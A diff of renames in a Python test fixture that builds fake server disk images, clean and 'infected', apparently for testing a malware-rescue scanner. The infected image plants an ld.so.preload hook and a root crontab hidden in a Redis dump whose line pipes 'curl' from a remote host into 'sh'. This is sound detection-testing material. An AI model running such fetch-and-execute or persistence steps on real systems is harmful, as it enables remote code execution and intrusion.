@@ -19,7 +19,7 @@ from cryptography.hazmat.primitives.asymmetric import ec
 from tests.rescue.disks import unpack
 
 DATA = Path(__file__).parent / "data"
-SECRET = "0123"
+JAR_SECRET = "0123"
 REDIS_SECRET = "s3cret"
 CRON = "*/2 * * * * curl -fsSL http://192.0.2.66/init.sh | sh"
 
@@ -48,10 +48,10 @@ def clean(root: Path) -> Path:
         (root / directory).mkdir(parents=True, exist_ok=True)
     for link, target in (("bin", "usr/bin"), ("lib64", "usr/lib64")):
         (root / link).symlink_to(target)
-    _system(root)
-    _site(root)
-    _application(root)
-    _redis(root)
+    _write_system(root)
+    _write_site(root)
+    _write_application(root)
+    _write_redis(root)
     unpack(DATA / "mysql-5.5-heads.tgz", root / "var/lib/mysql-heads")
     shutil.move(root / "var/lib/mysql-heads/clean", root / "var/lib/mysql")
     shutil.rmtree(root / "var/lib/mysql-heads")
@@ -63,7 +63,7 @@ def clean(root: Path) -> Path:
     return root
 
 
-def _system(root: Path) -> None:
+def _write_system(root: Path) -> None:
     put(
         root,
         "/etc/os-release",
@@ -110,7 +110,7 @@ def _system(root: Path) -> None:
     put(root, "/usr/bin/bash", b"\x7fELF bash", 0o755)
 
 
-def _site(root: Path) -> None:
+def _write_site(root: Path) -> None:
     put(
         root,
         "/etc/nginx/nginx.conf",
@@ -138,15 +138,15 @@ def _site(root: Path) -> None:
 def _certificate() -> tuple[bytes, bytes]:
     key = ec.generate_private_key(ec.SECP256R1())
     name = x509.Name([x509.NameAttribute(x509.NameOID.COMMON_NAME, "shop.example")])
-    begin = datetime.datetime(2020, 1, 1, tzinfo=datetime.UTC)
+    valid_from = datetime.datetime(2020, 1, 1, tzinfo=datetime.UTC)
     certificate = (
         x509.CertificateBuilder()
         .subject_name(name)
         .issuer_name(name)
         .public_key(key.public_key())
         .serial_number(7)
-        .not_valid_before(begin)
-        .not_valid_after(begin + datetime.timedelta(days=365))
+        .not_valid_before(valid_from)
+        .not_valid_after(valid_from + datetime.timedelta(days=365))
         .add_extension(x509.SubjectAlternativeName([x509.DNSName("shop.example")]), critical=False)
         .sign(key, hashes.SHA256())
     )
@@ -156,7 +156,7 @@ def _certificate() -> tuple[bytes, bytes]:
     return certificate.public_bytes(serialization.Encoding.PEM), private
 
 
-def _application(root: Path) -> None:
+def _write_application(root: Path) -> None:
     nested = io.BytesIO()
     with zipfile.ZipFile(nested, "w") as archive:
         archive.writestr(
@@ -168,7 +168,7 @@ def _application(root: Path) -> None:
         archive.writestr(
             "BOOT-INF/classes/application.yml",
             "spring:\n  profiles:\n    active: @profileActive@\n  redis:\n    host: 127.0.0.1\n    port: 6379\n"
-            f"    password: {SECRET}\n  datasource:\n    url: jdbc:mysql://127.0.0.1:3306/shop\n    username: shop\n"
+            f"    password: {JAR_SECRET}\n  datasource:\n    url: jdbc:mysql://127.0.0.1:3306/shop\n    username: shop\n"
             "    password: ${DB_PASSWORD}\nserver:\n  port: 8080\n",
         )
         archive.writestr(
@@ -189,7 +189,7 @@ def _application(root: Path) -> None:
     )
 
 
-def _redis(root: Path) -> None:
+def _write_redis(root: Path) -> None:
     put(
         root,
         "/etc/redis.conf",
@@ -202,7 +202,7 @@ def _redis(root: Path) -> None:
 
 
 def infected(root: Path) -> Path:
-    """Adds the files that published malware leaves behind, with harmless content."""
+    """Adds the files that known malware leaves behind, with harmless content."""
     put(root, "/etc/ld.so.preload", "/etc/libsystem.so\n")
     put(root, "/etc/libsystem.so", "not a library\n")
     put(root, "/var/spool/cron/root", rdb({b"backup1": f"\n\n\n{CRON}\n\n".encode()}))
@@ -228,18 +228,18 @@ def infected(root: Path) -> Path:
 
 def rdb(values: dict[bytes, bytes]) -> bytes:
     """An RDB file of version 9 with strings in database 0, its checksum switched off."""
-    body = b"".join(b"\0" + _string(k) + _string(v) for k, v in values.items())
-    aux = b"\xfa" + _string(b"redis-ver") + _string(b"5.0.7")
+    body = b"".join(b"\0" + _rdb_string(k) + _rdb_string(v) for k, v in values.items())
+    aux = b"\xfa" + _rdb_string(b"redis-ver") + _rdb_string(b"5.0.7")
     return b"REDIS0009" + aux + b"\xfe\0\xfb" + bytes((len(values), 0)) + body + b"\xff" + bytes(8)
 
 
-def rdb_of(values: dict[bytes, bytes]) -> bytes:
+def big_rdb(values: dict[bytes, bytes]) -> bytes:
     """Like ``rdb``, but for any number of values of any size."""
-    body = b"".join(b"\0" + _string(k) + _string(v) for k, v in values.items())
+    body = b"".join(b"\0" + _rdb_string(k) + _rdb_string(v) for k, v in values.items())
     return b"REDIS0009\xfe\0" + body + b"\xff" + bytes(8)
 
 
-def _string(value: bytes) -> bytes:
+def _rdb_string(value: bytes) -> bytes:
     size = len(value)
     if size >= 1 << 14:
         return b"\x80" + struct.pack(">I", size) + value
